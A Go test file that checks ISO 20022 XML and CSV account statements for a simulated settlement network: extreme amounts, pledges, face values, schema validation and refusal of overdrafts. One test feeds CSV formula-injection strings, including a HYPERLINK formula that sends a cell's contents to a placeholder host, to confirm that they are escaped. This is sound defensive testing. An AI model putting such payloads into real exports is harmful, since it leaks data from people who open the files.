package statement

import (
	"context"
	"encoding/csv"
	"encoding/xml"
	"io/fs"
	"iter"
	"math"
	"math/big"
	"os"
	"os/exec"
	"path/filepath"
	"slices"
	"strings"
	"testing"
	"time"

	"korvane.example/korvane/client"
	"korvane.example/korvane/internal/lab/sim/cast"
	"korvane.example/korvane/protocol"
)

const bond, other = "XS0000000009", "XS0000000017"

// The longest names that there can be, with all that XML and CSV must escape.
var member, longID = `<&"a, b>` + strings.Repeat("é", 28), strings.Repeat("x", 64)

// history is a member's cycles 4 and 5, at the limits of everything.
type history struct{ closing int64 }

func (history) Name() string { return member }

func (h history) Balances(_ context.Context, ledger protocol.Group, cycle uint64) ([]client.Balance, error) {
	switch {
	case ledger == protocol.TitleNet && cycle == 3:
		return []client.Balance{{Asset: other, Amount: 5}}, nil
	case ledger == protocol.TitleNet:
		return []client.Balance{{Asset: bond, Amount: math.MaxInt64}}, nil
	case cycle == 3:
		return []client.Balance{{Asset: "CASH", Amount: math.MaxInt64}}, nil
	}
	return []client.Balance{{Asset: "CASH", Amount: uint64(h.closing)}}, nil
}

// Cycle n is applied n minutes after late, by TitleNet two seconds after ReserveLedger.
var late = time.Date(2027, 1, 16, 9, 0, 0, 0, time.UTC)

func (history) Finality(_ context.Context, ledger protocol.Group, first, last uint64) (times []time.Time, _ error) {
	for cycle := first; cycle <= last; cycle++ {
		applied := late.Add(time.Duration(cycle) * time.Minute)
		if ledger == protocol.TitleNet {
			applied = applied.Add(2 * time.Second)
		}
		times = append(times, applied)
	}
	return times, nil
}

func all[T any](items ...T) iter.Seq2[T, error] {
	return func(yield func(T, error) bool) {
		for _, item := range items {
			if !yield(item, nil) {
				return
			}
		}
	}
}

func (history) Movements(_ context.Context, ledger protocol.Group, _, _ uint64) iter.Seq2[client.Movement, error] {
	if ledger == protocol.TitleNet {
		return all(
			client.Movement{Cycle: 4, Kind: "withdrawal", ID: "w", Asset: other, Amount: -5},
			client.Movement{Cycle: 5, Kind: "settlement", Asset: bond, Amount: math.MaxInt64})
	}
	return all(
		client.Movement{Cycle: 4, Kind: "transfer", ID: longID, Counterparty: "bob", Asset: "CASH", Amount: -7},
		client.Movement{Cycle: 4, Kind: "withdrawal", ID: "w", Asset: "CASH", Amount: -(math.MaxInt64 - 7)},
		client.Movement{Cycle: 5, Kind: "deposit", ID: "d\uffff", Asset: "CASH", Amount: math.MaxInt64 - 1},
		client.Movement{Cycle: 5, Kind: "draw", ID: "m", Counterparty: "bob", Asset: "CASH", Amount: 1},
		client.Movement{Cycle: 5, Kind: "settlement", Asset: "CASH", Amount: -(math.MaxInt64 - 1234)})
}

func (history) Feed(context.Context, client.Selection) iter.Seq2[client.Page, error] {
	buy := func(id string, amount uint64, s client.Status) client.Outcome {
		s.FirstCycle = 4
		return client.Outcome{Identity: protocol.Identity{TradeDate: cast.Today, Buyer: member, Seller: "bob", TradeID: id}, Terms: protocol.Terms{ISIN: bond, Quantity: amount, Cash: amount}, Status: s}
	}
	sale := buy("sale", 1234, client.Status{State: client.Settled, Cycle: 5})
	sale.Buyer, sale.Seller = sale.Seller, sale.Buyer
	own, theirs := client.Shortfall{Member: member, Asset: "CASH", ShortfallAmount: math.MaxInt64}, client.Shortfall{Member: "bob", Asset: bond, ShortfallAmount: 1}
	return all(
		client.Page{Outcomes: []client.Outcome{
			buy(longID, math.MaxInt64, client.Status{State: client.Carried, Cycle: 4, Shortfall: own}),
			buy("T2", 1, client.Status{State: client.Carried, Cycle: 4, Shortfall: theirs}),
			buy(longID[1:], 1, client.Status{State: client.Rejected, Cycle: 4, Reason: protocol.Cancelled}),
		}},
		client.Page{Next: client.Cursor{Cycle: 5}},
		client.Page{Outcomes: []client.Outcome{
			buy(longID, math.MaxInt64, client.Status{State: client.Settled, Cycle: 5}),
			buy("T2", 1, client.Status{State: client.Rejected, Cycle: 5, Reason: protocol.Shortfall, Shortfall: theirs}), sale,
		}},
		client.Page{Next: client.Cursor{Cycle: 6}})
}

func written(t *testing.T) *Statement { return writtenIn(t, "EUR", history{1234}) }

// writtenIn writes every format, for a network in which a unit of the first bond has a face value of 1,000 minor units.
func writtenIn(t *testing.T, code string, source Source) *Statement {
	net := cast.New(func(g *protocol.Genesis) {
		g.Currency, _ = protocol.CurrencyOf(code)
		g.Securities = []string{bond, other}
		g.FaceValues = map[string]uint64{bond: 1000}
	}).Net
	s := &Statement{Source: source, Network: net, Period: Period{First: 4, Last: 5}, Dir: t.TempDir()}
	for _, format := range Formats {
		if err := s.Write(t.Context(), format); err != nil {
			t.Fatal(format, err)
		}
	}
	return s
}

func TestEveryMessageIsValid(t *testing.T) {
	for _, currency := range []string{"EUR", "JPY", "KWD", "CLF"} {
		validate(t, writtenIn(t, currency, history{1234}))
		validate(t, writtenIn(t, currency, pledging{}))
	}
}

func validate(t *testing.T, s *Statement) {
	validateAll(t, s, map[string]int{"sese.024": 4, "sese.025": 2, "secl.010": 1, "semt.002": 1, "camt.053": 1})
}

// validateAll holds every message against its schema, and wants so many of each format.
func validateAll(t *testing.T, s *Statement, wanted map[string]int) {
	if _, err := exec.LookPath("xmllint"); err != nil && os.Getenv("CI") == "" {
		t.Skip("it needs xmllint, which Debian has in libxml2-utils")
	}
	counts := map[string]int{}
	if err := filepath.WalkDir(s.Dir, func(path string, _ fs.DirEntry, err error) error {
		if filepath.Ext(path) != ".xml" {
			return err
		}
		format := path[len(s.Dir)+1:][:len("sese.024")]
		schemas, _ := filepath.Glob(filepath.Join("testdata", "iso20022", format+"*"))
		if out, err := exec.Command("xmllint", "--noout", "--nonet", "--schema", schemas[0], path).CombinedOutput(); err != nil {
			t.Errorf("%v: %s", err, out)
		}
		counts[format]++
		return nil
	}); err != nil {
		t.Fatal(err)
	}
	for format, want := range wanted {
		if counts[format] != want {
			t.Errorf("there are %d of %s, not %d", counts[format], format, want)
		}
	}
}

func parse(t *testing.T, s *Statement, name string, into any) {
	t.Helper()
	data, err := os.ReadFile(filepath.Join(s.Dir, name))
	if err == nil {
		err = xml.Unmarshal(data, into)
	}
	if err != nil {
		t.Fatal(err)
	}
}

type amount struct{ Amt, CdtDbtInd string }

func digits(decimal string) string { return strings.Replace(decimal, ".", "", 1) }

func (a amount) addTo(sum *big.Int) {
	cents, _ := new(big.Int).SetString(digits(a.Amt), 10)
	if a.CdtDbtInd == "DBIT" {
		cents.Neg(cents)
	}
	sum.Add(sum, cents)
}

func TestAmountsOfNineteenDigitsLoseNothing(t *testing.T) {
	for _, currency := range []string{"EUR", "JPY", "KWD"} {
		t.Run(currency, func(t *testing.T) { checkNineteenDigits(t, writtenIn(t, currency, history{1234})) })
	}
}

func checkNineteenDigits(t *testing.T, s *Statement) {
	var cash struct {
		Balances []struct {
			amount
			Type string `xml:"Tp>CdOrPrtry>Cd"`
		} `xml:"BkToCstmrStmt>Stmt>Bal"`
		Entries []amount `xml:"BkToCstmrStmt>Stmt>Ntry"`
	}
	parse(t, s, "camt.053.xml", &cash)
	sums := map[string]*big.Int{"OPBD": {}, "CLBD": {}}
	for _, b := range cash.Balances {
		if sums[b.Type] != nil {
			b.addTo(sums[b.Type])
		}
	}
	if sums["OPBD"].Int64() != math.MaxInt64 {
		t.Errorf("it opens with %v", sums["OPBD"])
	}
	for _, e := range cash.Entries {
		e.addTo(sums["OPBD"])
	}
	if sums["OPBD"].Cmp(sums["CLBD"]) != 0 || sums["CLBD"].Int64() != 1234 {
		t.Errorf("the entries lead to %v, and it closes with %v", sums["OPBD"], sums["CLBD"])
	}

	var report struct {
		Parts []struct {
			Units int64  `xml:"Qty>Unit"`
			Face  string `xml:"Qty>FaceAmt"`
			Cash  amount `xml:"SttlmAmt"`
		} `xml:"SttlmOblgtnRpt>RptDtls>SttlmOblgtnDtls"`
	}
	parse(t, s, "secl.010/cycle-5.xml", &report)
	units, cents := int64(0), new(big.Int)
	for _, part := range report.Parts {
		units += part.Units
		if face, ok := new(big.Int).SetString(digits(part.Face), 10); ok {
			units += face.Div(face, big.NewInt(1000)).Int64()
		}
		part.Cash.addTo(cents)
	}
	if units != math.MaxInt64-1234 || cents.Int64() != -units {
		t.Errorf("the net obligation is %d units for %v", units, cents)
	}

	var confirmation struct {
		Own   string `xml:"SctiesSttlmTxConf>TxIdDtls>AcctOwnrTxId"`
		Units int64  `xml:"SctiesSttlmTxConf>QtyAndAcctDtls>SttldQty>Qty>DgtlTknUnit"`
		Exact struct {
			TradeID string `xml:"TradeId"`
			Buyer   string
			Cash    string
			Face    string `xml:"Quantity>FaceAmount"`
		} `xml:"SctiesSttlmTxConf>SplmtryData>Envlp>Obligation"`
	}
	parse(t, s, "sese.025/cycle-5/"+Reference(&protocol.Identity{TradeDate: cast.Today, Buyer: member, Seller: "bob", TradeID: longID})+".xml", &confirmation)
	if c := confirmation; c.Own != "NONREF" || c.Units != math.MaxInt64 || c.Exact.TradeID != longID || c.Exact.Buyer != member ||
		digits(c.Exact.Cash) != "9223372036854775807" || digits(c.Exact.Face) != "9223372036854775807000" {
		t.Errorf("%+v", c)
	}
}

func TestHoldingsShowHowTheyCameAbout(t *testing.T) {
	type holding struct {
		ISIN    string `xml:"FinInstrmId>ISIN"`
		Units   int64  `xml:"AggtBal>Qty>Qty>Qty>Unit"`
		Tokens  int64  `xml:"AggtBal>Qty>Qty>Qty>DgtlTknUnit"`
		Opening int64  `xml:"SplmtryData>Envlp>Holding>Opening"`
		Moved   int64  `xml:"SplmtryData>Envlp>Holding>Moved"`
	}
	var report struct {
		Holdings []holding `xml:"SctiesBalCtdyRpt>BalForAcct"`
	}
	parse(t, written(t), "semt.002.xml", &report)
	if want := []holding{{bond, 0, math.MaxInt64, 0, math.MaxInt64}, {other, 0, 0, 5, -5}}; !slices.Equal(report.Holdings, want) {
		t.Errorf("got %v, want %v", report.Holdings, want)
	}
}

func TestAStatementThatDoesNotAddUpIsRefused(t *testing.T) {
	s := written(t)
	s.Source = history{1235}
	for _, format := range []string{"csv", "camt.053"} {
		if err := s.Write(t.Context(), format); err == nil || !strings.Contains(err.Error(), "does not add up") {
			t.Errorf("%s: got %v", format, err)
		}
	}
}

func TestDaysShareOutTheCycles(t *testing.T) {
	net := cast.New().Net // Its first cycle opens at noon, and each takes five minutes.
	for _, c := range []struct {
		day         protocol.Date
		first, last uint64
		interim     bool
	}{{cast.Today - 1, 1, 0, false}, {cast.Today, 1, 143, false}, {cast.Today + 1, 144, 431, false}, {cast.Today + 2, 432, 500, true}, {cast.Today + 3, 720, 500, true}} {
		if got, ok := Day(net, c.day, 500); got != (Period{c.first, c.last, c.day, c.interim}) || ok != (c.first <= c.last) {
			t.Errorf("%d has %+v", c.day, got)
		}
	}
}

// pestered is a member whose counterparty chooses its name and its ids.
type pestered struct {
	history
	text string
}

func (pestered) Balances(context.Context, protocol.Group, uint64) ([]client.Balance, error) {
	return nil, nil
}

func (p pestered) Movements(context.Context, protocol.Group, uint64, uint64) iter.Seq2[client.Movement, error] {
	return all(
		client.Movement{Cycle: 4, Kind: "transfer", ID: p.text, Counterparty: p.text, Asset: "CASH", Amount: 1},
		client.Movement{Cycle: 4, Kind: "withdrawal", ID: "w", Asset: "CASH", Amount: -1})
}

func (p pestered) Feed(context.Context, client.Selection) iter.Seq2[client.Page, error] {
	return all(client.Page{Outcomes: []client.Outcome{{
		Identity: protocol.Identity{Buyer: p.text, Seller: p.text, TradeID: p.text},
		Status:   client.Status{Cycle: 4, Shortfall: client.Shortfall{Member: p.text}},
	}}})
}

func TestNobodyCanPutAFormulaInAnothersStatement(t *testing.T) {
	for _, text := range []string{`=HYPERLINK("http://x.example/"&E2)`, "+1+1", "-1+1", "@SUM(1)", " =1", "'quoted"} {
		s := &Statement{Source: pestered{text: text}, Network: cast.New().Net, Period: Period{First: 4, Last: 4}, Dir: t.TempDir()}
		if err := s.Write(t.Context(), "csv"); err != nil {
			t.Fatal(err)
		}
		var fields []string
		for _, name := range []string{"accounts.csv", "outcomes.csv"} {
			data, _ := os.ReadFile(filepath.Join(s.Dir, name))
			rows, _ := csv.NewReader(strings.NewReader(string(data))).ReadAll()
			fields = append(fields, slices.Concat(rows...)...)
		}
		if slices.Contains(fields, text) || !slices.Contains(fields, "'"+text) || !slices.Contains(fields, "-1") {
			t.Errorf("with %q, the fields are %q", text, fields)
		}
	}
}

// pledging is a member who has pledged some of its cash and its bonds.
type pledging struct {
	history
	// disordered lists a withdrawal before the settlement that funded it.
	disordered bool
}

func (pledging) Balances(_ context.Context, ledger protocol.Group, cycle uint64) ([]client.Balance, error) {
	switch {
	case ledger == protocol.TitleNet:
		return []client.Balance{{Asset: bond, Amount: 7, Pledged: 2}}, nil
	case cycle == 3:
		return nil, nil
	}
	return []client.Balance{{Asset: "CASH", Amount: 1234, Pledged: 1000}}, nil
}

func (p pledging) Movements(_ context.Context, ledger protocol.Group, _, _ uint64) iter.Seq2[client.Movement, error] {
	if ledger == protocol.TitleNet {
		return all[client.Movement]()
	}
	movements := []client.Movement{
		{Cycle: 4, Kind: "settlement", Asset: "CASH", Amount: 1300, Applied: late.Add(4 * time.Minute)},
		{Cycle: 4, Kind: "withdrawal", ID: "w", Asset: "CASH", Amount: -66, Applied: late.Add(4 * time.Minute)},
		{Cycle: 5, Kind: "pledge", ID: "m", Counterparty: "bob", Asset: "CASH", Pledged: 1000, Applied: late.Add(270 * time.Second)},
	}
	if p.disordered {
		slices.Reverse(movements[:2])
	}
	return all(movements...)
}

func TestStatementsShowTimesPledgesAndFaceAmounts(t *testing.T) {
	s := writtenIn(t, "KWD", pledging{})
	sale := Reference(&protocol.Identity{TradeDate: cast.Today, Buyer: "bob", Seller: member, TradeID: "sale"})
	for name, wants := range map[string][]string{
		"accounts.csv": {
			"4,2027-01-16T09:04:00.000Z,withdrawal,CASH,-66,w,,1234,0,1234,-0.066,KWD",
			"5,2027-01-16T09:04:30.000Z,pledge,CASH,0,m,bob,1234,1000,234,0.000,KWD",
			"5,2027-01-16T09:05:02.000Z,closing,XS0000000009,7,,,7,2,5,7.000,KWD",
		},
		"camt.053.xml": {
			`<Cd>CLBD</Cd></CdOrPrtry></Tp><AmtCcy="KWD">1.234<`, `<Cd>CLAV</Cd></CdOrPrtry></Tp><AmtCcy="KWD">0.234<`,
			`CLPLEDGED</Prtry></CdOrPrtry></Tp><AmtCcy="KWD">1.000<`, "<BookgDt><DtTm>2027-01-16T09:04:00.000Z<",
		},
		"semt.002.xml": {
			"<FaceAmt>7.000</FaceAmt></Qty></Qty></Qty></AggtBal>", "<FaceAmt>5.000</FaceAmt></Qty></Qty></AvlblBal>",
			"<Cd>PLED</Cd></SubBalTp><Qty><Qty><Qty><FaceAmt>2.000<",
		},
		// The trade is final when the later ledger has applied it.
		"sese.025/cycle-5/" + sale + ".xml": {"<FctvSttlmDt><Dt><DtTm>2027-01-16T09:05:02.000Z<", "<FaceAmt>1234.000<", `<AmtCcy="KWD">1.234<`},
	} {
		data, err := os.ReadFile(filepath.Join(s.Dir, name))
		for _, want := range wants {
			if !strings.Contains(strings.Join(strings.Fields(string(data)), ""), want) {
				t.Errorf("%s lacks %s (%v):\n%s", name, want, err, data)
			}
		}
	}
}

func TestAStatementNeverShowsAnOverdraft(t *testing.T) {
	s := written(t)
	s.Source = pledging{disordered: true}
	if err := s.Write(t.Context(), "csv"); err == nil || !strings.Contains(err.Error(), "overdrawn") {
		t.Errorf("got %v", err)
	}
}
